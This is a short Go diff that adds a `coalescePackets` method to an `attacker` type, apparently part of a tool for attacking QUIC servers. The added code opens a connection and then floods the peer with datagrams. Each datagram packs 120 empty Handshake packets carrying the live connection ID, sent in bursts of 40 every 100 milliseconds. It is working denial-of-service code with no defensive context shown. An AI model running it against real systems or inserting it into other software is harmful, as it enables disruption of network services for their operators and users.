@@ -254,3 +254,19 @@ func (c *tappedConn) readProbes(expired *atomic.Uint64) {
 		time.AfterFunc(1300*time.Millisecond, func() { expired.Store(number) })
 	}
 }
+
+// coalescePackets sends datagrams with 120 empty Handshake packets each.
+func (a *attacker) coalescePackets(addr string) {
+	c := a.dialTapped(addr, 0)
+	if c == nil {
+		return
+	}
+	defer c.Close()
+	for time.Sleep(time.Second); c.quic.Context().Err() == nil; time.Sleep(100 * time.Millisecond) {
+		datagram := bytes.Repeat(append(append([]byte{0xe0, 0, 0, 0, 1, 4}, c.connID.Load()[:]...), 0, 0), 120)
+		for range 40 {
+			c.PacketConn.WriteTo(datagram, c.remote)
+			a.applied.Add(1)
+		}
+	}
+}
